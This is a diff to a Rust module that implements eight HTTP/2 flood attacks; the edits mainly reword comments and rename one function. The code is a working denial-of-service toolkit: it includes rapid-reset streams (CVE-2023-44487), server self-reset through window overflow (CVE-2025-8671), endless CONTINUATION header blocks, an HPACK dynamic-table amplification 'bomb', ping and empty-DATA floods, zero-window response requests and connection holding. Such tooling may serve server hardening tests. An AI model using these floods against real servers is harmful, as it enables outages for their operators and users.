@@ -1,4 +1,4 @@
-//! Floods of HTTP/2 frames, as fast as they are taken.
+//! Floods of HTTP/2 frames, sent as fast as the target accepts them.
 
 use std::sync::atomic::Ordering;
 use std::thread::JoinHandle;
@@ -10,24 +10,24 @@ use crate::frames::{
     WINDOW_UPDATE, Wire, block, frame, get, string,
 };
 
-/// Connections that flood at the same time.
+/// The number of connections that flood concurrently.
 const CONNECTIONS: usize = 8;
-/// Connections of an attack that only holds on.
+/// The number of connections for an attack that only holds them open.
 const HOLDERS: usize = 100;
-/// How long a connection that was ended, or takes no more, is left alone.
+/// The delay before reconnecting after a connection closes or stalls.
 const PAUSE: Duration = Duration::from_millis(5);
 
 /// One kind of flood.
 pub(super) struct Flood {
     pub(super) name: &'static str,
     connections: usize,
-    /// What is sent after the preface, each time with a number that grows.
+    /// Builds the bytes for each turn after the preface, given the turn number.
     bytes: fn(u32) -> Vec<u8>,
-    /// How often it is sent on one connection. A flood that holds on stays there after that.
+    /// The number of turns per connection. After the last turn, the connection stays open and idle.
     turns: u32,
 }
 
-/// All of them.
+/// All flood attacks.
 pub(super) const FLOODS: [Flood; 8] = [
     Flood {
         name: "rapid-reset",
@@ -115,12 +115,12 @@ fn flood(attack: &Attack, bytes: fn(u32) -> Vec<u8>, turns: u32) {
     }
 }
 
-/// The stream of that number.
+/// Returns the ID of the client stream with this index.
 fn stream(number: u32) -> u32 {
     (2 * number + 1) & 0x7fff_ffff
 }
 
-fn head_of_post(stream: u32) -> Vec<u8> {
+fn post_headers(stream: u32) -> Vec<u8> {
     let fields = [
         (":method", "POST"),
         (":scheme", "http"),
@@ -130,7 +130,7 @@ fn head_of_post(stream: u32) -> Vec<u8> {
     frame(HEADERS, END_HEADERS, stream, &block(&fields))
 }
 
-/// CVE-2023-44487.
+/// Opens streams and resets them immediately (CVE-2023-44487).
 fn resets(turn: u32) -> Vec<u8> {
     let streams = (turn * 50..turn * 50 + 50).map(stream);
     streams
@@ -144,7 +144,7 @@ fn resets(turn: u32) -> Vec<u8> {
         .collect()
 }
 
-/// CVE-2025-8671: the server is made to reset streams itself, by windows that overflow.
+/// Makes the server reset its own streams, by overflowing their windows (CVE-2025-8671).
 fn own_errors(turn: u32) -> Vec<u8> {
     let streams = (turn * 50..turn * 50 + 50).map(stream);
     streams
@@ -166,7 +166,7 @@ fn pings(_: u32) -> Vec<u8> {
     frame(PING, 0, 0, &[7; 8]).repeat(500)
 }
 
-/// A header block without end (the floods of 2024).
+/// Sends a header block that never ends (the CONTINUATION floods of 2024).
 fn continuations(turn: u32) -> Vec<u8> {
     match turn {
         0 => frame(HEADERS, END, 1, &block(&[(":method", "GET")])),
@@ -174,7 +174,7 @@ fn continuations(turn: u32) -> Vec<u8> {
     }
 }
 
-/// One large field in the dynamic table, named thousands of times.
+/// Adds one large header to the dynamic table, and references it thousands of times.
 fn bomb(turn: u32) -> Vec<u8> {
     let fields = [
         (":method", "GET"),
@@ -186,19 +186,19 @@ fn bomb(turn: u32) -> Vec<u8> {
     bytes.push(0x40);
     string(&mut bytes, "x-bomb");
     string(&mut bytes, &"b".repeat(4000));
-    // The youngest entry of the dynamic table.
+    // Index 62 is the newest entry of the dynamic table.
     bytes.extend(std::iter::repeat_n(0x80 | 62, 8_000));
     frame(HEADERS, END_HEADERS | END, stream(turn), &bytes)
 }
 
 fn empty_data(turn: u32) -> Vec<u8> {
     match turn {
-        0 => head_of_post(1),
+        0 => post_headers(1),
         _ => frame(DATA, 0, 1, &[]).repeat(500),
     }
 }
 
-/// A hundred large answers whose streams have no window.
+/// Requests a hundred large responses on streams with a window of zero.
 fn without_window(_: u32) -> Vec<u8> {
     let requests = (0..100).flat_map(|number| get(stream(number), "/large"));
     frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0])
